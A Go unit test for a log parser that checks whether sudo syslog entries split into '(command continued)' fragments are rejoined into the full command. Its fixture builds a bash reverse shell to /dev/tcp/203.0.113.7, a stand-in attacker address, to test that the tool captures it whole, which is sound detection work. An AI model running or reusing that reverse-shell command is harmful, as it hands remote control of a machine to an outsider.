package logread

import (
	"strings"
	"testing"
	"time"

	"fengsui/capture/event"
	"fengsui/capture/logs"
)

func TestTheLastPartOfASudoEntryHasTheWholeCommand(t *testing.T) {
	const header = "Jan  9 02:18:15 web1 sudo:     "
	first := "/usr/bin/bash -c '" + strings.Repeat("export A=1; ", 70) + "bash -i"
	r, from := New(builtin(t), &Memory{}), &logs.Sender{Zone: time.UTC}
	for _, step := range []struct{ line, want string }{
		{"root : PWD=/root ; USER=root ; COMMAND=" + first, first},
		{"li : (command continued) of another", "of another"},
		{"root : (command continued) >& /dev/tcp/203.0.113.7/1", first + " >& /dev/tcp/203.0.113.7/1"},
		{"root : (command continued) 0>&1'", first + " >& /dev/tcp/203.0.113.7/1 0>&1'"},
		{"root : PWD=/root ; USER=root ; COMMAND=/bin/id", "/bin/id"},
	} {
		var e event.Event
		r.Line(from, []byte(header+step.line), time.Now(), &e)
		if got := e.Text(event.ProcessCommandLine); got != step.want {
			t.Errorf("%.50s: got the command %q, want %q", step.line, got, step.want)
		}
	}
}
